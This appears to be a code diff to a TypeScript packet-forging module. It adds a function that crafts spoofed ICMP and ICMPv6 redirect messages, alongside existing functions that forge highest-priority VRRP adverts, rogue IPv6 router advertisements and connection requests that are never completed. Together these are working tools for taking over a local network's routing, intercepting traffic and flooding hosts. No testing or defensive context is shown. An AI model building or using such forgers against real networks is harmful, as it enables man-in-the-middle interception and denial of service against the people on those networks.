@@ -13,7 +13,7 @@ export interface Forged {
   hops: number;
 }
 
-const PROTOCOL = { tcp: 6, icmp6: 58, vrrp: 112 };
+const PROTOCOL = { icmp: 1, tcp: 6, icmp6: 58, vrrp: 112 };
 
 /** Ethernet frame with a VRRPv3 advert (RFC 5798 section 5) of the highest priority that a server may have. */
 export function advert({ routerId, addresses }: Pick<Heard, "routerId" | "addresses">, forged: Forged): Buffer {
@@ -27,6 +27,19 @@ export function routerAdvertisement(forged: Forged): Buffer {
   const head = Buffer.from([134, 0, 0, 0, 64, HIGH, ...seconds, ...Array<number>(8).fill(0)]);
   const prefix = Buffer.from([3, 4, 64, 0xc0, 0, 0, ...seconds, 0, 0, ...seconds, 0, 0, 0, 0]);
   return frame(forged, PROTOCOL.icmp6, Buffer.concat([head, prefix, bytes("2001:db8:bad::")]), 2);
+}
+
+/** That what is for `whom` is better sent by way of `by` (RFC 792, RFC 4861 section 4.5), as if of an answer to a ping. */
+export function redirect(whom: string, by: string, forged: Forged): Buffer {
+  if (whom.includes(":"))
+    return frame(
+      forged,
+      PROTOCOL.icmp6,
+      Buffer.concat([Buffer.from([137]), Buffer.alloc(7), bytes(by), bytes(whom)]),
+      2,
+    );
+  const sent = frame({ ...forged, source: forged.destination, destination: whom }, PROTOCOL.icmp, Buffer.alloc(8), 2);
+  return frame(forged, PROTOCOL.icmp, Buffer.concat([Buffer.from([5, 1, 0, 0]), bytes(by), sent.subarray(14)]), 2);
 }
 
 /** Asks for a connection (RFC 9293 section 3.1), and is never heard of again. */
@@ -66,7 +79,7 @@ function frame({ to, source, destination, hops }: Forged, protocol: number, payl
   const pseudo = Buffer.alloc(isIpv6 ? 8 : 4);
   pseudo.writeUInt16BE(payload.length, pseudo.length - (isIpv6 ? 6 : 2));
   pseudo[pseudo.length - (isIpv6 ? 1 : 3)] = protocol;
-  payload.writeUInt16BE(checksum(Buffer.concat([ends, pseudo, payload])), at);
+  payload.writeUInt16BE(checksum(protocol === PROTOCOL.icmp ? payload : Buffer.concat([ends, pseudo, payload])), at);
   const header = isIpv6
     ? Buffer.from([0x60, 0, 0, 0, 0, payload.length, protocol, hops])
     : Buffer.from([0x45, 0xc0, 0, 20 + payload.length, 0, 0, 0, 0, hops, protocol, 0, 0]);
